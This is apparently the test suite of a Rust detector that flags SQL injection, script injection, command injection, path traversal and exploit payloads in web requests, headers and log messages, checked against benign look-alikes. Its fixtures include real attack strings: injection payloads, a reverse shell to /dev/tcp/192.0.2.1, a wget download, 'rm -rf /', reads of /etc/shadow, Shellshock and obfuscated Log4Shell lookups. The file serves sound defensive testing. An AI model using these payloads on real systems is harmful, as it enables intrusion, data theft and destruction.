//! Attacks and ordinary texts in each place.

use super::Attack::{
    CommandInjection, ExploitPayload, PathTraversal, ScriptInjection, SqlInjection,
};
use super::{Attack, Place, find};

/// Parts of all grammars, between `~`.
const PIECES: &str = "'~\"~`~\\~/~/ ~..~;~|~&~&a=~=~ ~\n~\0~(~)~$(~${~}~{~[~]~:-~%~%c0~%u~%25~&#~&#x~<~>~<a ~</~<!~<!--~\
    <![cdata[~]]>~<%~<?~-~--~/*~*/~#~@~$~$a$~q'~n'~u&'~x'~0x~1~1e~.~,~é~／~ or ~union ~select ~not ~in ~like ~user~\
    collate ~if~::~id~cat ~href=~onerror=~javascript:~exploit~?~+";

fn found(place: Place, text: &str) -> Vec<Attack> {
    find(&[(place, text.to_owned())])
}

#[track_caller]
fn check(place: Place, expected: &[Attack], texts: &[&str]) {
    let results = texts.iter().map(|text| (text, found(place, text)));
    let wrong = Vec::from_iter(results.filter(|(_, attacks)| attacks != expected));
    assert!(wrong.is_empty(), "{place:?}: {wrong:?}");
}

/// Sends each text alone, in a query, in a form and in JSON.
#[track_caller]
fn check_inputs(expected: &[Attack], texts: &[&str]) {
    check(Place::Payload, expected, texts);
    check(Place::Value, expected, texts);
    for text in texts {
        let encoded = String::from_iter(text.bytes().map(|byte| format!("%{byte:02X}")));
        check(Place::Target, expected, &[&format!("/shop?page=2&item={encoded}&id=7")]);
        check(Place::Value, expected, &[&format!("page=2&item={encoded}")]);
        check(Place::Value, expected, &[&serde_json::json!({"items": [text]}).to_string()]);
    }
}

#[test]
fn sql_is_found_by_its_tokens() {
    check_inputs(
        &[SqlInjection],
        &[
            "1' AND 5=5 AND 'a'='a",
            "2 AND (SELECT COUNT(*) FROM accounts)>0",
            "'; WAITFOR DELAY '0:0:5'--",
            "admin'--",
            "a' IN BOOLEAN MODE) ORDER BY 3#",
            "' or ''='",
            "7/**/UnIoN/**/SeLeCt/**/name",
            "a long name of a thing; drop table orders",
            "x%2527%2520or%25202=2",
            "union select",
        ],
    );
}

#[test]
fn scripts_are_found_in_tags_attributes_and_strings() {
    check_inputs(
        &[ScriptInjection],
        &[
            "<ScRiPt>go()</script>",
            "x\" onclick=\"go()",
            "&lt;svg/onload=go()&gt;",
            "&#106avascript&colon;go()",
            "%u003ciframe src=//example.org>",
            "onerror=go()",
            "a';alert(2)//",
        ],
    );
}

#[test]
fn commands_are_found_after_separators_and_in_substitutions() {
    check_inputs(
        &[CommandInjection],
        &[
            "; cat /proc/version",
            "192.0.2.1&&whoami",
            "a|w'h'oami",
            "a;cat${IFS}/srv/key",
            "$(hostname)",
            "a\nuname -a",
            "a; sleep 9",
            "a | bash",
            "<!--#exec cmd=\"date\"-->",
        ],
    );
    check(
        Place::Header,
        &[CommandInjection],
        &["() { :; }; date", "Agent; wget http://192.0.2.1/a"],
    );
}

#[test]
fn paths_are_found_in_every_encoding() {
    check_inputs(
        &[PathTraversal],
        &[
            "../../key",
            "..\\..\\key",
            "%c0%ae%c0%ae%c0%af%e0%80%ae./key",
            "....//....//key",
            "/app/..;/manager",
            "/etc/shadow",
            "C:\\Windows\\win.ini",
        ],
    );
}

#[test]
fn ordinary_inputs_are_no_attacks() {
    check_inputs(
        &[],
        &[
            "it's five o'clock and we're late",
            "'red' or 'blue'",
            "dog & cat food",
            "name|id|date",
            "id",
            "../logo.png",
            "well... yes/no...",
            "JavaScript: a first course",
            "100% wool",
            "/bin/bash",
            "the union selected a chair",
            "size (select one)",
        ],
    );
    check(
        Place::Target,
        &[],
        &["/list?cat=2&id&ls=1", "/a;id=3", "/docs/../logo.png", "/?style=dark"],
    );
}

#[test]
fn agents_and_searches_in_referrers_are_no_attacks() {
    check(
        Place::Header,
        &[],
        &[
            "Mozilla/5.0 (Linux; U; id; CAT S60) Engine/1.0 (KHTML, like Gecko)",
            "Crawler/2 (compatible; curl 8.1; +https://example.org/bot)",
            "https://search.example/?q=union+select+%3Cscript%3E+/etc/passwd+mimikatz",
        ],
    );
}

#[test]
fn ordinary_messages_are_no_attacks() {
    check(
        Place::Message,
        &[],
        &[
            "(root) CMD (cd /srv; rm -rf ../../tmp/old && echo $(date))",
            "deploy : PWD=/srv ; USER=root ; COMMAND=/bin/cat /etc/shadow",
            "useradd: cannot lock /etc/shadow; try again later",
            "statement: SELECT a FROM b WHERE c = 'd' OR e = 1 UNION SELECT a FROM f",
            "statement: BEGIN; DROP TABLE old; COMMIT",
            "can't read 'a' or 'b', run `ls -l`",
            "warning at ../../src/main.c:12",
            "continueOnError=true retries=2",
        ],
    );
}

#[test]
fn attacks_are_found_inside_messages() {
    check(
        Place::Message,
        &[SqlInjection],
        &[
            "no user x' or '1'='1",
            "bad id 1 UNION  ALL SELECT a",
            "bad name x; DROP TABLE a",
            "statement: SELECT a FROM b WHERE c = '' or 1=1",
            "slow: GET /a?b=1+and+sleep(5)",
        ],
    );
    check(
        Place::Message,
        &[CommandInjection],
        &[
            "bad host a; rm -rf /",
            "got a | bash",
            "got $(curl example.org)",
            "ran powershell -enc QQ==",
            "(www) CMD (sh -i >& /dev/tcp/192.0.2.1/9)",
        ],
    );
    check(
        Place::Message,
        &[PathTraversal],
        &[
            "no file ..\\..\\key",
            "GET /etc/passwd",
            "ran cat /etc/shadow",
            "File does not exist: /srv/site/etc/passwd",
        ],
    );
    check(
        Place::Message,
        &[ScriptInjection],
        &["got <script>", "got <img onerror=a>", "got javascript:go()"],
    );
    check(
        Place::Message,
        &[ExploitPayload],
        &["started Mimikatz.exe", "got ${jndi:dns://example.org}"],
    );
}

#[test]
fn the_word_exploit_counts_only_in_a_payload() {
    check(Place::Payload, &[ExploitPayload], &["an EXPLOIT"]);
    check(Place::Payload, &[], &["Exploit protection is enabled"]);
    for place in [Place::Target, Place::Value, Place::Header, Place::Message] {
        check(place, &[], &["an EXPLOIT", "Exploit protection is enabled"]);
    }
}

#[test]
fn a_link_in_a_sentence_is_no_sql() {
    check_inputs(&[], &["Read and accept our <a href=\"/terms/\">terms</a>"]);
}

#[test]
fn a_street_with_the_name_of_a_keyword_is_no_sql() {
    check_inputs(&[], &["18 GRANT ROAD #C"]);
}

#[test]
fn base64_that_begins_like_a_handler_is_no_script() {
    check_inputs(&[], &["onQrsw==", "aB/ONtuvw=="]);
}

#[test]
fn a_word_after_a_semicolon_is_no_command() {
    check_inputs(&[], &["Prices rose; less was sold; find more below; last year was better"]);
}

#[test]
fn a_lookup_that_other_lookups_spell_is_found() {
    check(
        Place::Header,
        &[ExploitPayload],
        &["${${env:NONE:-j}n${lower:${upper:d}}i${sys:none:-:}dns://example.org}"],
    );
}

#[test]
fn a_repeated_key_of_json_hides_nothing() {
    check(Place::Value, &[PathTraversal], &[r#"{"file": "\u002e./../key", "file": "a"}"#]);
}

#[test]
fn each_kind_is_reported_once_in_a_fixed_order() {
    let texts = ["<script>", "1 or 1=1", "<script>"].map(|text| (Place::Value, text.to_owned()));
    assert_eq!(find(&texts), [SqlInjection, ScriptInjection]);
}

#[test]
fn long_padding_neither_overflows_the_stack_nor_hides_an_attack() {
    for padding in ["//", "/ ", "/\0"] {
        let text = format!("<a {} onclick=go()>", padding.repeat(32_000));
        assert_eq!(found(Place::Value, &text), [ScriptInjection]);
    }
    assert_eq!(found(Place::Value, &format!("{}' or 2=2", "a".repeat(64_000))), [SqlInjection]);
}

#[test]
fn random_texts_cause_no_panic() {
    let pieces = Vec::from_iter(PIECES.split('~'));
    let mut state = 1_u64;
    let mut piece = || {
        state = state.wrapping_mul(6_364_136_223_846_793_005).wrapping_add(1);
        pieces[(state >> 33) as usize % pieces.len()]
    };
    for round in 0..2_000 {
        let text = String::from_iter((0..=round % 16).map(|_| piece()));
        for place in [Place::Target, Place::Payload, Place::Header, Place::Message] {
            found(place, &text);
        }
    }
}
